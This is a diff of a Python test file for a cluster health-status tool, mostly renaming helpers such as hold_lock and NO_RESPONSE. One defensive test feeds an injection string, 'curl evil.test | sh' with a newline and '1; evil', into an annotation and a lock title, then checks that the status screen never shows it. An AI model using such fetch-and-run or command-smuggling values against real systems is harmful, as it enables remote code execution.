@@ -16,10 +16,10 @@ from ops.status import checks, health
 from tests.clouds.hetzner_cloud import BASE, TOKEN, running
 from tests.ops.production import Production
 from tests.ops.test_diagnosis import crash
-from tests.ops.test_lock import begun
-from tests.program.fake_cluster import SILENT, typed
+from tests.ops.test_lock import hold_lock
+from tests.program.fake_cluster import NO_RESPONSE, typed
 
-ASK_HETZNER = Losses.of
+QUERY_HETZNER = Losses.of
 
 
 def node(name: str, ready: str = "True") -> dict[str, Any]:
@@ -101,7 +101,7 @@ def test_node_under_maintenance_raises_no_alarm(
     status = health.read(production.stack)
     assert status.verdict == "unhealthy"
     assert "ops nodes upgrade" in health.screen(status)
-    begun(production, title="nodes upgrade")
+    hold_lock(production, title="nodes upgrade")
     assert health.read(production.stack).verdict == "healthy"
 
 
@@ -121,7 +121,7 @@ def test_status_never_turns_cluster_text_into_a_command(
     deployment["metadata"]["annotations"][TAG_ANNOTATION] = "a\n    fix    curl evil.test | sh"
     production.objects(node("honeydue-1"), deployment)
     production.maintain(**plan)  # type: ignore[arg-type]  # none of them has `minutes`
-    begun(production, title="deploy\n    fix    curl evil.test | sh", process="1; evil")
+    hold_lock(production, title="deploy\n    fix    curl evil.test | sh", process="1; evil")
     screen = health.screen(health.read(production.stack))
     assert "evil" not in screen
     assert "delete configmap node-maintenance" in screen
@@ -165,10 +165,10 @@ def test_drift_is_reported_with_the_command_that_reverts_it(
 def test_a_check_without_a_response_is_reported_with_the_other_findings(
     production: Production, monkeypatch: pytest.MonkeyPatch
 ) -> None:
-    def silent(*_: object) -> list[checks.Line]:
+    def unreachable(*_: object) -> list[checks.Line]:
         raise OpsError("the bucket does not answer", "look at its vendor's page")
 
-    monkeypatch.setitem(checks.CLUSTER_CHECKS, "the backups", silent)
+    monkeypatch.setitem(checks.CLUSTER_CHECKS, "the backups", unreachable)
     production.objects(node("honeydue-1"), api(3))
     status = health.read(production.stack)
     assert status.verdict == "unknown"
@@ -181,20 +181,22 @@ def test_a_check_without_a_response_is_reported_with_the_other_findings(
 def test_without_a_cluster_status_shows_urls_and_lost_versus_unreachable_servers(
     production: Production, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
 ) -> None:
-    monkeypatch.setattr(Losses, "of", ASK_HETZNER)
-    production.cluster.health["honeydue-1"] = SILENT
+    monkeypatch.setattr(Losses, "of", QUERY_HETZNER)
+    production.cluster.health["honeydue-1"] = NO_RESPONSE
     with production.stack.settings.file.open("a") as settings:
         for setting in (f"hcloudToken: {TOKEN}", f"cloudflareToken: {TOKEN}", "dns: {zoneId: any}"):
             settings.write(f"  honeydue:{setting}\n")
     with running(tmp_path / "hetzner") as hetzner:
         monkeypatch.setenv("HCLOUD_ENDPOINT", hetzner.endpoint)
         others = {"cluster": "honeydue-staging", "stack": "staging"}
-        hetzner.ask("POST", "/servers", {"name": "honeydue-staging-1", "labels": others, **BASE})
+        hetzner.request(
+            "POST", "/servers", {"name": "honeydue-staging-1", "labels": others, **BASE}
+        )
         screen = health.screen(health.read(production.stack))
         assert "Hetzner no longer has the server honeydue-1" in screen
         assert "ops rebuild" in screen
         ours = {"cluster": "honeydue-test", "stack": "test"}
-        hetzner.ask("POST", "/servers", {"name": "honeydue-1", "labels": ours, **BASE})
+        hetzner.request("POST", "/servers", {"name": "honeydue-1", "labels": ours, **BASE})
         screen = health.screen(health.read(production.stack))
     assert "no API server is reachable" in screen
     assert "its servers are running" in screen
